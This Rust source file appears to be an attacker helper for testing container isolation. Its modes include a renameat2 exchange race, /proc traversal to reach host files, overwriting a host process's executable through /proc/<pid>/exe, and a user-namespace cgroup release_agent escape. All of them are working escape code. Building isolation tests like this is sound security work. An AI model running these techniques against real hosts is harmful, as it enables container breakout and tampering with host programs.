//! Attacker in a container: runs attacks in a tight loop, for which a shell is too slow. Statically linked, so that
//! it runs in any image. Prints `escaped: ...` as soon as it has access to something outside of the container.

use std::ffi::CString;
use std::fs::{self, File, OpenOptions};
use std::io::Write;
use std::os::fd::AsRawFd;

unsafe extern "C" {
    fn renameat2(from_dir: i32, from: *const i8, to_dir: i32, to: *const i8, flags: u32) -> i32;
    fn unshare(flags: i32) -> i32;
    fn mount(source: *const i8, target: *const i8, kind: *const i8, flags: u64, data: *const i8) -> i32;
}

const AT_FDCWD: i32 = -100;
const RENAME_EXCHANGE: u32 = 2;
const O_PATH: i32 = 0o10000000;
/// New user, mount and cgroup namespaces.
const NEW: i32 = 0x1000_0000 | 0x0002_0000 | 0x0200_0000;

fn main() {
    let args: Vec<String> = std::env::args().skip(1).collect();
    let args: Vec<&str> = args.iter().map(String::as_str).collect();
    match args.as_slice() {
        ["exchange", one, other] => exchange(one, other),
        ["peek", marker] => peek(marker),
        ["steal-program"] => steal_program(),
        ["rewrite", link] => rewrite(link),
        ["become-root"] => become_root(),
        other => panic!("{other:?}"),
    }
}

fn say(text: &str) {
    println!("{text}");
    std::io::stdout().flush().unwrap();
}

/// Exchanges two names forever.
fn exchange(one: &str, other: &str) {
    let one = CString::new(one).unwrap();
    let other = CString::new(other).unwrap();
    say("ready");
    loop {
        // SAFETY: both strings are valid during the call.
        let done = unsafe {
            renameat2(AT_FDCWD, one.as_ptr().cast(), AT_FDCWD, other.as_ptr().cast(), RENAME_EXCHANGE)
        };
        assert_eq!(done, 0, "{}", std::io::Error::last_os_error());
    }
}

fn processes() -> impl Iterator<Item = String> {
    let own = std::process::id().to_string();
    let names = fs::read_dir("/proc").unwrap().flatten().filter_map(|e| e.file_name().into_string().ok());
    names.filter(move |name| name.parse::<u32>().is_ok() && *name != own)
}

/// Searches all visible processes for a path to `marker`, a file outside of the container.
fn peek(marker: &str) {
    say("ready");
    loop {
        for pid in processes() {
            let mut ways = vec![format!("/proc/{pid}/root"), format!("/proc/{pid}/cwd")];
            let open = fs::read_dir(format!("/proc/{pid}/fd")).into_iter().flatten().flatten();
            ways.extend(open.map(|fd| fd.path().to_string_lossy().into_owned()));
            for way in ways {
                // Up to the root directory of the link's target, and from there to the marker.
                let path = format!("{way}/../../../../../../../../../..{marker}");
                if File::open(&path).is_ok() {
                    say(&format!("escaped: {path} is {:?}", fs::read_link(&way)));
                }
            }
        }
    }
}

/// Waits for a process that runs a program from outside, and keeps that program open to overwrite it later.
fn steal_program() {
    say("ready");
    let mut seen = 0;
    loop {
        for pid in processes() {
            let link = format!("/proc/{pid}/exe");
            let Ok(name) = fs::read_link(&link) else { continue };
            // Containers of a pod with a shared PID namespace can access each other's files by design.
            if name.starts_with("/bin") {
                continue;
            }
            use std::os::unix::fs::OpenOptionsExt;
            if let Ok(file) = OpenOptions::new().read(true).custom_flags(O_PATH).open(&link) {
                seen += 1;
                if seen == 1 {
                    say(&format!("seen: {name:?}"));
                }
                write_through(&format!("/proc/self/fd/{}", file.as_raw_fd()), 2000);
            }
        }
    }
}

/// Writes to the file behind a /proc link, and reports the result.
fn rewrite(link: &str) {
    match write_through(link, 1) {
        None => {}
        Some(error) => say(&format!("refused: {error}")),
    }
}

fn write_through(link: &str, tries: u32) -> Option<std::io::Error> {
    let mut last = None;
    for _ in 0..tries {
        match OpenOptions::new().append(true).open(link).and_then(|mut file| file.write_all(b"overwritten")) {
            Ok(()) => {
                say(&format!("escaped: {link} is overwritten"));
                return None;
            }
            Err(e) => last = Some(e),
        }
    }
    last
}

/// Becomes root in a new user namespace, and searches for a cgroup whose release agent it can set.
fn become_root() {
    // SAFETY: no memory is passed; this process has one thread.
    let new = unsafe { unshare(NEW) } == 0;
    say(if new { "root of its own" } else { "no users of its own" });
    for controller in ["memory", "pids", "cpu", "rdma", "devices", "freezer", "none,name=attack"] {
        let text = |text: &str| CString::new(text).unwrap();
        let source = text("none");
        let target = text("/tmp");
        let kind = text("cgroup");
        let data = text(controller);
        // SAFETY: all strings are valid during the call.
        let done = unsafe {
            mount(
                source.as_ptr().cast(),
                target.as_ptr().cast(),
                kind.as_ptr().cast(),
                0,
                data.as_ptr().cast(),
            )
        };
        if done == 0 && fs::write("/tmp/release_agent", "/payload").is_ok() {
            say(&format!("escaped: {controller} starts a program of the machine"));
        }
    }
    say("done");
}
